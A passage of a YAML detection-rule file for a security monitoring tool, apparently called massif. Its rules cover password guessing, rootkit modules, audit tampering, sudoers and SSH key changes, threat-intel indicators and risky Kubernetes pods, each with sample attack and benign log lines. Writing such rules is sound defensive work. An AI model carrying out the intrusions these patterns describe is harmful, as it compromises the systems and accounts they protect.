          - '{"id":{"time":"2026-12-01T10:00:00Z","applicationName":"login"},"actor":{"email":"alice@corp.example"},"events":[{"name":"email_forwarding_out_of_domain"}]}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"id":{"time":"2026-12-01T10:00:00Z","applicationName":"login"},"actor":{"email":"alice@corp.example"},"events":[{"name":"logout"}]}'
        alarms: []

  - id: workspace-file-public
    version: 1
    title: Google Drive file opened to anyone with the link
    description: >-
      The file can be read without a login. Check its content, and restrict it if it is not meant to be public.
    severity: low
    attack: [T1567, T1530]
    where: >-
      event.dataset == google.workspace and labels.visibility in (people_with_link, public_on_the_web) and (labels.eventName ==
      change_document_visibility or labels.eventName__2 == change_document_visibility or labels.eventName__3 ==
      change_document_visibility)
    key: [user.name?]
    close_seconds: 86400
    examples:
      - lines:
          - '{"id":{"time":"2026-12-01T10:00:00Z","applicationName":"drive"},"actor":{"email":"alice@corp.example"},"events":[{"name":"change_document_visibility","parameters":[{"name":"visibility","value":"people_with_link"}]}]}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"id":{"time":"2026-12-01T10:00:00Z","applicationName":"drive"},"actor":{"email":"alice@corp.example"},"events":[{"name":"change_document_visibility","parameters":[{"name":"visibility","value":"private"}]}]}'
        alarms: []

  - id: workspace-files-downloaded
    version: 1
    title: Many files downloaded from Google Drive
    description: >-
      One user downloaded a hundred or more files within minutes. Confirm the purpose, and check the address and application.
    severity: medium
    attack: [T1530, T1213]
    where: event.dataset == google.workspace and event.action == file_downloaded
    key: [user.name?]
    distinct: labels.doc_id
    threshold: 100
    window_seconds: 600
    examples:
      - lines:
          - repeat: 100
            line: '{"id":{"time":"2026-12-01T10:00:00Z","applicationName":"drive"},"actor":{"email":"alice@corp.example"},"events":[{"name":"download","parameters":[{"name":"doc_id","value":"d{n}"}]}]}'
        alarms: ['alice@corp.example']
      - lines:
          - repeat: 100
            line: '{"id":{"time":"2026-12-01T10:00:00Z","applicationName":"drive"},"actor":{"email":"alice@corp.example"},"events":[{"name":"download","parameters":[{"name":"doc_id","value":"d"}]}]}'
        alarms: []

  # guessed-logins.yaml
  - id: login-from-guessing-address
    version: 1
    title: Successful login from an IP address that was guessing passwords
    description: >-
      Five or more logins from this address failed in a row, and then one succeeded. Unless its owner confirms the login, lock the
      account, terminate its sessions, and review its activity.
    severity: critical
    attack: [T1110, T1078]
    where: >-
      event.category == authentication and event.action == login and not tags has same_attempt and not event.dataset in (nginx.error,
      haproxy) and not (event.dataset == windows.security and (user.name ends_with "$" or user.name == "ANONYMOUS LOGON"))
      and exists source.ip
    key: [source.ip]
    sequence:
      - where: event.outcome == failure and not labels.method == publickey
        count: 5
      - where: event.outcome == success
    unless:
      where: event.outcome == success
    window_seconds: 86400
    examples:
      - lines:
          - repeat: 12
            line: '<38>Dec  1 10:00:00 web-1 sshd[810]: Failed password for invalid user user{n} from 203.0.113.9 port 40001 ssh2'
          - '<38>Dec  1 10:00:20 web-1 sshd[810]: Accepted password for deploy from 203.0.113.9 port 40001 ssh2'
        alarms: ['203.0.113.9']
      - lines: # Slowly, and much later on another host.
          - repeat: 5
            every_seconds: 3600
            line: '<38>Dec  1 01:00:00 web-1 sshd[810]: Failed password for user{n} from 203.0.113.9 port 40001 ssh2'
          - '<38>Dec  1 20:00:00 web-2 sshd[810]: Accepted publickey for deploy from 203.0.113.9 port 40001 ssh2'
        alarms: ['203.0.113.9']
      - lines: # An office.
          - repeat: 4
            line: '<38>Dec  1 09:00:00 web-1 sshd[810]: Failed password for user{n} from 192.0.2.7 port 40001 ssh2'
          - '<38>Dec  1 09:01:00 web-1 sshd[810]: Accepted password for user1 from 192.0.2.7 port 40001 ssh2'
          - repeat: 4
            line: '<38>Dec  1 09:02:00 web-1 sshd[810]: Failed password for user{n} from 192.0.2.7 port 40001 ssh2'
          - '<38>Dec  1 09:03:00 web-1 sshd[810]: Accepted password for user2 from 192.0.2.7 port 40001 ssh2'
        alarms: []
      - lines: # A client that offers all its keys.
          - repeat: 12
            line: '<38>Dec  1 10:00:00 web-1 sshd[810]: Failed publickey for bob from 203.0.113.9 port 40001 ssh2'
          - '<38>Dec  1 10:00:20 web-1 sshd[810]: Accepted publickey for bob from 203.0.113.9 port 40001 ssh2'
        alarms: []
      - lines: # A null session needs no password.
          - repeat: 12
            line: '{"Hostname":"pc-7.example","EventID":4625,"Channel":"Security","TargetUserName":"user{n}","IpAddress":"203.0.113.9"}'
          - '{"Hostname":"pc-7.example","EventID":4624,"Channel":"Security","TargetUserName":"ANONYMOUS LOGON","IpAddress":"203.0.113.9"}'
        alarms: []

  - id: login-from-guessing-name
    version: 1
    title: Successful login from a hostname that was guessing passwords
    description: >-
      Five or more logins from this host failed in a row, and then one succeeded. Unless its owner confirms the login, lock the account,
      terminate its sessions, and review its activity.
    severity: critical
    attack: [T1110, T1078]
    where: >-
      exists source.domain and not exists source.ip and event.category == authentication and event.action == login and not tags has
      same_attempt and not event.dataset in (nginx.error, haproxy) and not (event.dataset == windows.security and (user.name ends_with "$"
      or user.name == "ANONYMOUS LOGON"))
    key: [source.domain]
    sequence:
      - where: event.outcome == failure and not labels.method == publickey
        count: 5
      - where: event.outcome == success
    unless:
      where: event.outcome == success
    window_seconds: 86400
    examples:
      - lines:
          - repeat: 5
            line: '<38>Dec  1 10:00:00 web-1 sshd[810]: Failed password for user{n} from dsl-7.example.net port 40001 ssh2'
          - '<38>Dec  1 10:00:20 web-1 sshd[810]: Accepted password for deploy from dsl-7.example.net port 40001 ssh2'
        alarms: ['dsl-7.example.net']
      - lines:
          - repeat: 4
            line: '<38>Dec  1 10:00:00 web-1 sshd[810]: Failed password for user{n} from dsl-7.example.net port 40001 ssh2'
          - '<38>Dec  1 10:00:20 web-1 sshd[810]: Accepted password for deploy from dsl-7.example.net port 40001 ssh2'
        alarms: []

  # hosts.yaml
  - id: protection-stopped
    version: 1
    title: Security or monitoring service stopped
    description: >-
      The service was stopped and not restarted, which reduces the protection or visibility of this host. Restart it, and find out who
      stopped it. A host shutdown can also trigger this alarm.
    severity: high
    attack: [T1685]
    where: event.dataset == massif.probe and event.action == service_stayed_stopped
    key: [host.name, service.name]
    examples:
      - lines:
          - '<30>Dec  1 10:00:00 web-1 systemd[1]: Stopped auditd.service - Security Auditing Service.'
          - '<13>Dec  1 10:06:00 web-1 app: later'
        alarms: [web-1 auditd.service]
      - lines: # An update.
          - '<30>Dec  1 10:00:00 web-1 systemd[1]: Stopped auditd.service - Security Auditing Service.'
          - '<30>Dec  1 10:00:02 web-1 systemd[1]: Started auditd.service - Security Auditing Service.'
          - '<13>Dec  1 10:06:00 web-1 app: later'
        alarms: []

  - id: temporary-access-left-open
    version: 1
    title: Debug or temporary access service left running
    description: >-
      The service has been running for hours and may allow access without normal authentication. Find out who started it, stop it, and
      disable it if it starts at boot.
    severity: medium
    attack: [T1219, T1543.002]
    where: event.dataset == massif.probe and event.action == service_left_running
    key: [host.name, service.name]
    examples:
      - lines:
          - '<30>Dec  1 10:00:00 web-1 systemd[1]: Started tmate.service - Shared terminal.'
          - '<13>Dec  1 12:01:00 web-1 app: later'
        alarms: [web-1 tmate.service]
      - lines: # Half an hour of help.
          - '<30>Dec  1 10:00:00 web-1 systemd[1]: Started tmate.service - Shared terminal.'
          - '<30>Dec  1 10:30:00 web-1 systemd[1]: Stopped tmate.service - Shared terminal.'
          - '<13>Dec  1 12:01:00 web-1 app: later'
        alarms: []

  - id: audit-changed
    version: 1
    title: Audit rule removed or audit policy changed
    description: >-
      An auditd rule was removed or the Windows audit policy was changed, so some activity may no longer be logged. Confirm the change with
      the user named in the event, and restore the configuration.
    severity: medium
    attack: [T1685.001, T1685.004]
    where: >-
      (event.dataset == auditd and event.action == audit_changed and labels.op == remove_rule and exists labels.auid
      and not labels.auid in (4294967295, -1, unset))
      or (event.dataset == windows.security and event.action == audit_changed and not source.user.name like "*$")
    key: [host.name]
    examples:
      - lines:
          - 'node=web-1 type=CONFIG_CHANGE msg=audit(1796119200.123:463): auid=1000 ses=5 op=remove_rule key="root_commands" list=4 res=1'
          - >-
            {"@timestamp":"2026-12-01T10:00:09.123Z","event":{"code":"4719","provider":"Microsoft-Windows-Security-Auditing"},"winlog":{"channel":"Security","computer_name":"dc-1.example","event_id":"4719","event_data":{"SubjectUserName":"bob","SubcategoryGuid":"{0CCE922B-69AE-11D9-BED3-505054503030}","AuditPolicyChanges":"%%8448"}}}
        alarms: [web-1, dc-1.example]
      - lines: # The host loads its rules at its start.
          - 'node=web-1 type=CONFIG_CHANGE msg=audit(1796119200.123:463): auid=4294967295 ses=4294967295 op=remove_rule key="x" list=4 res=1'
          - 'node=web-1 type=CONFIG_CHANGE msg=audit(1796119200.123:464): auid=1000 ses=5 op=add_rule key="root_commands" list=4 res=1'
        alarms: []

  - id: kernel-module-new
    version: 1
    title: New out-of-tree kernel module loaded
    description: >-
      A kernel rootkit can hide files, processes and connections. If no driver was installed, examine the host offline from a rescue system.
    severity: medium
    attack: [T1547.006, T1014]
    where: event.dataset == kernel and event.action == module_loaded
    key: [host.name]
    first_seen: labels.module
    learn_seconds: 604800
    window_seconds: 7776000
    close_seconds: 0
    examples:
      - lines:
          - '<4>Nov  1 10:00:00 web-1 kernel: [   12.300000] nvidia: loading out-of-tree module taints kernel.'
          - '<4>Dec  1 10:00:00 web-1 kernel: [   12.300000] nvidia: loading out-of-tree module taints kernel.'
          - '<4>Dec  1 11:00:00 web-1 kernel: [ 3612.300000] rk: loading out-of-tree module taints kernel.'
        alarms: [web-1]
      - lines:
          - '<4>Nov  1 10:00:00 web-1 kernel: [   12.300000] nvidia: loading out-of-tree module taints kernel.'
          - '<4>Dec  1 10:00:00 web-1 kernel: [   12.300000] nvidia: loading out-of-tree module taints kernel.'
        alarms: []

  - id: network-sniffed
    version: 1
    title: Network interface entered promiscuous mode
    description: >-
      A process such as tcpdump is capturing traffic, possibly to sniff credentials. Interfaces and bridges of containers and virtual
      machines are excluded.
    severity: low
    attack: [T1040]
    where: >-
      event.dataset == kernel and event.action == promiscuous_mode
      and not message matches "(veth|vnet|tap|tun|docker|br-|virbr|cali|flannel|cni|lxc|vmnet|fwln|fwpr|fwbr|bond|vxlan|ovs)"
    key: [host.name]
    close_seconds: 86400
    examples:
      - lines:
          - '<6>Dec  1 10:00:00 web-1 kernel: [ 3612.300000] device eth0 entered promiscuous mode'
          - '<6>Dec  1 10:00:00 web-2 kernel: [ 3612.300000] virtio_net virtio0 ens3: entered promiscuous mode'
        alarms: [web-1, web-2]
      - lines:
          - '<6>Dec  1 10:00:00 web-1 kernel: [ 3612.300000] device vethf31c2a1 entered promiscuous mode'
          - '<6>Dec  1 10:00:00 web-1 kernel: [ 3612.300000] tap104i0: entered promiscuous mode'
        alarms: []

  - id: reboot-without-return
    version: 1
    title: Host did not come back after a reboot
    description: >-
      No service started on the host within 15 minutes of the reboot. Check its console; the disk may have been damaged or wiped.
    severity: medium
    attack: [T1529]
    where: event.action == host_rebooted and event.dataset == systemd
    key: [host.name]
    unless:
      where: event.action in (host_started, service_started, service_finished)
    window_seconds: 900
    examples:
      - lines:
          - '<38>Dec  1 10:00:00 web-1 systemd-logind[600]: System is rebooting.'
          - '<30>Dec  1 10:00:01 web-1 systemd[1]: Stopped nginx.service - A high performance web server and a reverse proxy server.'
        alarms: [web-1]
      - lines:
          - '<38>Dec  1 10:00:00 web-1 systemd-logind[600]: System is rebooting.'
          - '<30>Dec  1 10:01:10 web-1 systemd[1]: Started nginx.service - A high performance web server and a reverse proxy server.'
        alarms: []

  - id: program-crashes-again-and-again
    version: 1
    title: Repeated crashes of the same process
    description: >-
      Repeated crashes can indicate attempts to exploit a memory corruption vulnerability. If the process listens on the network, check who
      connected at those times, and update it.
    severity: medium
    attack: [T1203, T1499.004]
    where: event.dataset == kernel and event.action == process_crashed
    key: [host.name, labels.process]
    threshold: 10
    window_seconds: 600
    close_seconds: 86400
    examples:
      - lines:
          - repeat: 10
            every_seconds: 20
            line: '<6>Dec  1 10:00:00 web-1 kernel: [ 3612.300000] nginx[41{n}]: segfault at 4141414141 ip 000055d1c0a3 sp 00007ffd error 4 in nginx[55d1c0a0+e0000]'
        alarms: [web-1 nginx]
      - lines:
          - '<6>Dec  1 10:00:00 web-1 kernel: [ 3612.300000] firefox[4100]: segfault at 8 ip 000055d1c0a3 sp 00007ffd error 4 in libxul.so[55d1c0a0+e0000]'
        alarms: []

  # idmef.yaml
  - id: idmef-alert
    version: 1
    title: IDMEF alert from another system
    description: >-
      Another detection system reported an attack; rule.name is its classification. The events hold the complete alert and its severity.
    severity: medium
    # The last condition prevents a loop between domains that send each other their alarms.
    where: event.dataset == idmef and event.action == alert and rule.name != "idmef-alert"
    key: [rule.name, source.ip?, source.domain?, destination.ip?, destination.domain?]
    examples:
      - lines:
          - 'Nov 21 12:00:00 ids idmef: {"kind":"alert","classification":"Web shell","source_ip":"203.0.113.7","target_ip":"10.0.1.10"}'
        alarms: [Web shell 203.0.113.7 10.0.1.10]
      - lines:
          - 'Nov 21 12:00:00 ids idmef: {"kind":"heartbeat"}'
          - 'Nov 21 12:00:00 ids idmef: {"kind":"withdrawn","classification":"Web shell"}'
          - 'Nov 21 12:00:00 ids idmef: {"kind":"alert","classification":"idmef-alert"}'
        alarms: []

  # integrity.yaml
  - id: account-file-changed
    version: 1
    title: Account database changed
    description: >-
      An account or group was added, changed or removed, or the password hashes were opened to others. Compare the file with its backup,
      which has a hyphen after its name.
    severity: medium
    attack: [T1136.001, T1098]
    where: >-
      event.dataset == integrity and event.action in (file_created, file_changed, file_removed) and not exists labels.package_manager
      and (file.path in ("/etc/passwd", "/etc/group")
      or (file.path in ("/etc/shadow", "/etc/gshadow") and not labels.changes in (content, ctime)))
    key: [host.name]
    examples:
      - lines:
          - '<13>Dec  1 10:00:00 web-1 massif-integrity: {"action":"changed","path":"/etc/passwd","changes":"content"}'
          - '<13>Dec  1 10:00:00 web-1 massif-integrity: {"action":"changed","path":"/etc/group","changes":"content"}'
          - '<13>Dec  1 10:00:00 web-2 massif-integrity: {"action":"changed","path":"/etc/shadow","changes":"mode"}'
        alarms: [web-1, web-2]
      - lines:
          - '<13>Dec  1 10:00:00 web-1 massif-integrity: {"action":"changed","path":"/etc/passwd","package_manager":"dpkg"}'
          - '<13>Dec  1 10:00:00 web-1 massif-integrity: {"action":"changed","path":"/etc/shadow","changes":"content"}'
        alarms: []

  - id: password-file-changed
    version: 1
    title: Password hashes changed
    description: >-
      A password was set, or an account was locked or unlocked. Look for a matching line of passwd or usermod; without one, the file was
      edited directly.
    severity: low
    attack: [T1098]
    where: >-
      event.dataset == integrity and file.path == "/etc/shadow" and labels.changes in (content, ctime) and not exists labels.package_manager
    key: [host.name]
    examples:
      - lines:
          - '<13>Dec  1 10:00:00 web-1 massif-integrity: {"action":"changed","path":"/etc/shadow","changes":"content"}'
        alarms: [web-1]
      - lines:
          - '<13>Dec  1 10:00:00 web-1 massif-integrity: {"action":"changed","path":"/etc/shadow","changes":"content","package_manager":"rpm"}'
        alarms: []

  - id: sudoers-file-changed
    version: 1
    title: sudo rules changed
    description: >-
      These files decide who can become root. Review them with visudo -c and sudo -l -U USER, and find out who changed them.
    severity: high
    attack: [T1548.003]
    where: >-
      event.dataset == integrity and event.action in (file_created, file_changed) and not exists labels.package_manager
      and file.path like ("/etc/sudoers", "/etc/sudoers.d", "/etc/sudoers.d/*")
    key: [host.name]
    examples:
      - lines:
          - '<13>Dec  1 10:00:00 web-1 massif-integrity: {"action":"created","path":"/etc/sudoers.d/99-x"}'
          - '<13>Dec  1 10:00:00 web-2 massif-integrity: {"action":"changed","path":"/etc/sudoers"}'
        alarms: [web-1, web-2]
      - lines:
          - '<13>Dec  1 10:00:00 web-1 massif-integrity: {"action":"changed","path":"/etc/sudoers","package_manager":"dpkg"}'
          - '<13>Dec  1 10:00:00 web-1 massif-integrity: {"action":"deleted","path":"/etc/sudoers.d/old"}'
        alarms: []

  - id: ssh-key-file-changed
    version: 1
    title: Authorized SSH keys changed
    description: >-
      A key gives access even after the password is reset. Confirm each key in the file with the account's owner.
    severity: high
    attack: [T1098.004]
    where: >-
      event.dataset == integrity and event.action in (file_created, file_changed)
      and (file.path like "*/authorized_keys*" or (file.path like "*/.ssh" and labels.type == link))
    key: [host.name, file.path]
    examples:
      - lines:
          - '<13>Dec  1 10:00:00 web-1 massif-integrity: {"action":"changed","path":"/root/.ssh/authorized_keys","package_manager":"dpkg"}'
          - '<13>Dec  1 10:00:00 web-2 massif-integrity: {"action":"created","path":"/home/bob/.ssh","type":"link"}'
        alarms: [web-1 /root/.ssh/authorized_keys, web-2 /home/bob/.ssh]
      - lines:
          - '<13>Dec  1 10:00:00 web-1 massif-integrity: {"action":"deleted","path":"/home/bob/.ssh/authorized_keys"}'
          - '<13>Dec  1 10:00:00 web-1 massif-integrity: {"action":"changed","path":"/home/bob/.ssh/known_hosts"}'
        alarms: []

  - id: login-configuration-changed
    version: 1
    title: Configuration of SSH or PAM changed
    description: >-
      Such a change can let someone log in without a password, or record passwords. Review the file, and the output of sshd -T.
    severity: medium
    attack: [T1556.003, T1556]
    where: >-
      event.dataset == integrity and event.action in (file_created, file_changed, file_removed) and not exists labels.package_manager
      and file.path like ("/etc/pam.d/*", "/etc/ssh/sshd_config*", "/etc/ssh/sshrc")
    key: [host.name]
    examples:
      - lines:
          - '<13>Dec  1 10:00:00 web-1 massif-integrity: {"action":"changed","path":"/etc/pam.d/sshd"}'
          - '<13>Dec  1 10:00:00 web-2 massif-integrity: {"action":"created","path":"/etc/ssh/sshd_config.d/a.conf"}'
        alarms: [web-1, web-2]
      - lines:
          - '<13>Dec  1 10:00:00 web-1 massif-integrity: {"action":"changed","path":"/etc/pam.d/sshd","package_manager":"rpm"}'
        alarms: []

  - id: preload-file-changed
    version: 1
    title: List of preloaded libraries changed
    description: >-
      Every program loads the libraries in /etc/ld.so.preload, so rootkits use it to hide. Read the file with a statically linked program.
    severity: high
    attack: [T1574.006]
    where: >-
      event.dataset == integrity and event.action in (file_created, file_changed) and file.path == "/etc/ld.so.preload"
    key: [host.name]
    examples:
      - lines:
          - '<13>Dec  1 10:00:00 web-1 massif-integrity: {"action":"created","path":"/etc/ld.so.preload"}'
        alarms: [web-1]
      - lines:
          - '<13>Dec  1 10:00:00 web-1 massif-integrity: {"action":"deleted","path":"/etc/ld.so.preload"}'
        alarms: []

  - id: cron-file-changed
    version: 1
    title: Cron job added or changed
    description: >-
      A cron job runs again after a reboot or a cleanup. Read the file, and check the program that it starts.
    severity: medium
    attack: [T1053.003]
    where: >-
      event.dataset == integrity and event.action in (file_created, file_changed) and not exists labels.package_manager
      and file.path like ("/etc/cron*", "/etc/anacrontab", "/var/spool/cron/*") and labels.type != directory
    key: [host.name]
    examples:
      - lines:
          - '<13>Dec  1 10:00:00 web-1 massif-integrity: {"action":"created","path":"/etc/cron.d/update","type":"file"}'
          - '<13>Dec  1 10:00:00 web-2 massif-integrity: {"action":"changed","path":"/var/spool/cron/crontabs/bob","type":"file"}'
        alarms: [web-1, web-2]
      - lines:
          - '<13>Dec  1 10:00:00 web-1 massif-integrity: {"action":"changed","path":"/etc/cron.daily/apt-compat","type":"file","package_manager":"dpkg"}'
          - '<13>Dec  1 10:00:00 web-1 massif-integrity: {"action":"deleted","path":"/etc/cron.d/update"}'
        alarms: []

  - id: systemd-file-changed
    version: 1
    title: systemd unit added, changed or enabled
    description: >-
      A unit runs again after a reboot or a cleanup. Read it with systemctl cat, and check the program that it starts.
    severity: medium
    attack: [T1543.002, T1053.006]
    where: >-
      event.dataset == integrity and event.action in (file_created, file_changed) and not exists labels.package_manager
      and file.path like ("*/systemd/system*/*", "*/systemd/user*/*") and labels.type != directory
      and not file.path like "/etc/systemd/system/*snap-*.mount"
    key: [host.name]
    examples:
      - lines:
          - '<13>Dec  1 10:00:00 web-1 massif-integrity: {"action":"created","path":"/etc/systemd/system/a.service","type":"file"}'
          - '<13>Dec  1 10:00:00 web-2 massif-integrity: {"action":"created","path":"/home/bob/.config/systemd/user/a.timer","type":"file"}'
        alarms: [web-1, web-2]
      - lines:
          - '<13>Dec  1 10:00:00 web-1 massif-integrity: {"action":"changed","path":"/usr/lib/systemd/system/ssh.service","type":"file","package_manager":"rpm"}'
          - '<13>Dec  1 10:00:00 web-1 massif-integrity: {"action":"created","path":"/etc/systemd/system/snap-core-7.mount","type":"file"}'
        alarms: []

  - id: files-changed-with-packages
    version: 1
    title: Accounts, logins or jobs changed while packages were installed
    description: >-
      This is normal during an installation or upgrade. Check that one was due, and which packages it included.
    severity: low
    attack: [T1546.016]
    where: >-
      event.dataset == integrity and exists labels.package_manager
      and (file.path like ("/etc/passwd", "/etc/group", "/etc/*shadow", "/etc/sudoers*", "/etc/pam.d/*", "/etc/ssh/sshd_config*")
      or (event.action == file_created and file.path like ("/etc/cron*", "/var/spool/cron/*", "/etc/systemd/*")
      and not file.path like ("*.dpkg-*", "*;*")))
    key: [host.name]
    examples:
      - lines:
          - '<13>Dec  1 10:00:00 web-1 massif-integrity: {"action":"changed","path":"/etc/passwd","package_manager":"dpkg"}'
          - '<13>Dec  1 10:00:00 web-1 massif-integrity: {"action":"created","path":"/etc/cron.d/sysstat","package_manager":"dpkg"}'
        alarms: [web-1]
      - lines:
          - '<13>Dec  1 10:00:00 web-1 massif-integrity: {"action":"changed","path":"/usr/lib/systemd/system/ssh.service","package_manager":"rpm"}'
          - '<13>Dec  1 10:00:00 web-1 massif-integrity: {"action":"created","path":"/etc/cron.daily/man-db.dpkg-new","package_manager":"dpkg"}'
        alarms: []

  - id: integrity-baseline-lost
    version: 1
    title: Baseline of watched files lost
    description: >-
      Changes made while the input was stopped cannot be found. Find out who deleted or damaged the file, and review the watched paths.
    severity: high
    attack: [T1562.001]
    where: >-
      event.dataset == integrity and event.action == baseline_lost
    key: [host.name]
    examples:
      - lines:
          - '<13>Dec  1 10:00:00 web-1 massif-integrity: {"action":"baseline_lost","reason":"baseline is missing"}'
        alarms: [web-1]
      - lines:
          - '<13>Dec  1 10:00:00 web-1 massif-integrity: {"action":"deleted","path":"/srv/baseline"}'
        alarms: []

  - id: files-not-watched
    version: 1
    title: Changes of watched files can go unnoticed
    description: >-
      A directory is too large, cannot be read, or lies behind a link, which can be a way to hide a file. See event.reason, then clean up
      the path, exclude it, or raise the limit.
    severity: medium
    attack: [T1564]
    where: >-
      event.dataset == integrity and event.action == file_not_watched
    key: [host.name]
    examples:
      - lines:
          - '<13>Dec  1 10:00:00 web-1 massif-integrity: {"action":"not_watched","path":"/etc/cron.d","reason":"it has too many entries"}'
        alarms: [web-1]
      - lines:
          - '<13>Dec  1 10:00:00 web-1 massif-integrity: {"action":"created","path":"/srv/a"}'
        alarms: []

  # intel.yaml
  - id: intel-source-address
    version: 1
    title: Activity from a known malicious address
    description: >-
      The source address is on an indicator list; massif intel lookup shows on which. Check whether any of its logins or requests
      succeeded.
    severity: medium
    attack: [T1595]
    where: source.ip listed_in any
    key: [source.ip]
    examples:
      - indicators: [198.51.100.0/24]
        lines:
          - 'Nov 21 12:00:00 web-1 sshd[77]: Accepted password for alice from 198.51.100.7 port 40000 ssh2'
        alarms: [198.51.100.7]
      - indicators: [198.51.100.0/24]
        lines:
          - 'Nov 21 12:00:00 web-1 sshd[77]: Accepted password for alice from 203.0.113.7 port 40000 ssh2'
        alarms: []

  - id: intel-destination-address
    version: 1
    title: Connection to a known malicious address
    description: >-
      A host contacted an address that is on an indicator list, and may be compromised. massif intel lookup shows the list.
    severity: high
    attack: [T1071]
    where: destination.ip listed_in any
    key: [destination.ip, source.ip?]
    examples:
      - indicators: [198.51.100.7]
        lines:
          - 'Nov 21 12:00:00 gw kernel: [UFW ALLOW] IN=eth0 OUT=eth1 SRC=10.0.0.5 DST=198.51.100.7 LEN=60 PROTO=TCP SPT=40000 DPT=443'
        alarms: [198.51.100.7 10.0.0.5]
      - indicators: [198.51.100.7]
        lines:
          - 'Nov 21 12:00:00 gw kernel: [UFW ALLOW] IN=eth0 OUT=eth1 SRC=198.51.100.7 DST=10.0.0.5 LEN=60 PROTO=TCP SPT=40000 DPT=443'
        alarms: []

  - id: intel-domain
    version: 1
    title: Request for a known malicious domain or URL
    description: >-
      A host looked up or requested a domain or URL that is on an indicator list, and may be compromised. massif intel lookup shows the
      list.
    severity: high
    attack: [T1071]
    where: >-
      dns.question.name listed_in any or url.domain listed_in any or destination.domain listed_in any or labels.url listed_in any
      or url.path listed_in any
    key: [source.ip?, dns.question.name?, url.domain?, destination.domain?]
    examples:
      - indicators: [evil.example]
        lines:
          - 'Nov 21 12:00:00 ns-1 dnsmasq[7]: query[A] cdn.Evil.example from 10.0.0.5'
        alarms: [10.0.0.5 cdn.Evil.example]
      - indicators: ['https://files.example/a.exe?b=c']
        lines:
          - fields: {url.domain: files.example, url.path: /a.exe, url.query: b=c}
        alarms: [files.example]
      - indicators: [evil.example, 'https://files.example/a.exe']
        lines:
          - 'Nov 21 12:00:00 ns-1 dnsmasq[7]: query[A] notevil.example from 10.0.0.5'
          - fields: {host.name: proxy, url.domain: files.example, labels.url: 'https://files.example/b.pdf'}
        alarms: []

  - id: intel-file-hash
    version: 1
    title: File with a known malicious hash
    description: The hash of a file that was run, loaded or transferred is on an indicator list. massif intel lookup shows the list.
    severity: high
    attack: [T1204.002]
    where: labels.hashes listed_in any or labels.sha256 listed_in any
    key: [host.name?, labels.hashes?, labels.sha256?]
    examples:
      - indicators: [0123456789abcdef0123456789abcdef]
        lines:
          - fields: {host.name: pc-1, labels.hashes: 'MD5=0123456789ABCDEF0123456789ABCDEF,IMPHASH=00'}
        alarms: ['pc-1 MD5=0123456789ABCDEF0123456789ABCDEF,IMPHASH=00']
      - indicators: [0123456789abcdef0123456789abcdef]
        lines:
          - fields: {host.name: pc-1, labels.hashes: MD5=1123456789ABCDEF0123456789ABCDEF}
        alarms: []

  - id: intel-email-sender
    version: 1
    title: Email from a known malicious sender
    description: The sender or its domain is on an indicator list. Check who received the message, and whether they opened it.
    severity: medium
    attack: [T1566]
    where: email.from.address listed_in any
    key: [email.from.address]
    examples:
      - indicators: [billing@mail.example]
        lines:
          - fields: {email.from.address: billing@mail.example}
        alarms: [billing@mail.example]
      - indicators: [billing@mail.example]
        lines:
          - fields: {email.from.address: support@mail.example}
        alarms: []

  # kubernetes.yaml
  - id: kubernetes-exec
    version: 1
    title: Command executed in a Kubernetes container
    description: >-
      Someone opened a shell or ran a command in a running pod, with access to its secrets and network. The request URL contains the
      command. Confirm that it was planned.
    severity: medium
    attack: [T1609]
    where: >-
      event.dataset in (kubernetes.audit, gcp.audit) and event.action == container_exec and event.outcome == success
    key: [user.name?, labels.objectRef.namespace?]
    examples:
      - lines:
          - '{"auditID":"a-1","stage":"ResponseComplete","requestReceivedTimestamp":"2026-12-01T10:00:00Z","verb":"get","user":{"username":"alice"},"objectRef":{"resource":"pods","namespace":"shop","name":"web-0","subresource":"exec"},"responseStatus":{"code":101}}'
        alarms: ['alice shop']
      - lines:
          - '{"auditID":"a-1","stage":"ResponseComplete","requestReceivedTimestamp":"2026-12-01T10:00:00Z","verb":"get","user":{"username":"alice"},"objectRef":{"resource":"pods","namespace":"shop","name":"web-0","subresource":"log"},"responseStatus":{"code":200}}'
          - '{"auditID":"a-1","stage":"ResponseComplete","requestReceivedTimestamp":"2026-12-01T10:00:01Z","verb":"create","user":{"username":"alice"},"objectRef":{"resource":"pods","namespace":"shop","name":"web-0","subresource":"exec"},"responseStatus":{"code":403}}'
        alarms: []

  - id: kubernetes-privileged-pod
    version: 1
    title: Kubernetes pod with access to its node
    description: >-
      A pod outside kube-system is privileged, shares the process namespace of the node, or mounts its root directory or container socket.
      Such a pod can take over the node. Check who created it and which image it runs.
    severity: high
    attack: [T1610, T1611]
    where: >-
      event.dataset == kubernetes.audit and event.code == create and labels.objectRef.resource == pods and event.outcome == success and
      not labels.objectRef.namespace == kube-system and not user.name == "system:serviceaccount:kube-system:daemon-set-controller" and not
      user.name starts_with "system:node:" and (labels.privileged == true or labels.hostPID == true or labels.hostPath like ("/",
      "*.sock") or labels.hostPath__2 like ("/", "*.sock") or labels.hostPath__3 like ("/", "*.sock") or labels.hostPath__4 like ("/",
      "*.sock") or labels.hostPath__5 like ("/", "*.sock"))
    key: [user.name?, labels.objectRef.namespace?]
    examples:
      - lines:
          - '{"auditID":"a-1","stage":"ResponseComplete","requestReceivedTimestamp":"2026-12-01T10:00:00Z","verb":"create","user":{"username":"alice"},"objectRef":{"resource":"pods","namespace":"shop","name":"web-0"},"responseStatus":{"code":201},"requestObject":{"spec":{"volumes":[{"hostPath":{"path":"/data"}},{"hostPath":{"path":"/"}}]}}}'
        alarms: ['alice shop']
      - lines:
          - '{"auditID":"a-1","stage":"ResponseComplete","requestReceivedTimestamp":"2026-12-01T10:00:00Z","verb":"create","user":{"username":"alice"},"objectRef":{"resource":"pods","namespace":"shop","name":"web-0"},"responseStatus":{"code":201},"requestObject":{"spec":{"containers":[{"securityContext":{"privileged":false}}]}}}'
          - '{"auditID":"a-1","stage":"ResponseComplete","requestReceivedTimestamp":"2026-12-01T10:00:01Z","verb":"create","user":{"username":"alice"},"objectRef":{"resource":"pods","namespace":"kube-system","name":"web-0"},"responseStatus":{"code":201},"requestObject":{"spec":{"hostPID":true}}}'
        alarms: []

  - id: kubernetes-cluster-admin
    version: 1
    title: Kubernetes cluster-admin role bound
    description: >-
      A new binding grants full control of the cluster or of a namespace. Delete it unless it is authorized, and review the activity of
      its subjects.
    severity: high
    attack: [T1098.006]
    where: >-
      event.dataset == kubernetes.audit and event.code in (create, update, patch) and event.outcome == success and
      labels.objectRef.resource in (clusterrolebindings, rolebindings) and labels.role == cluster-admin and not user.name ==
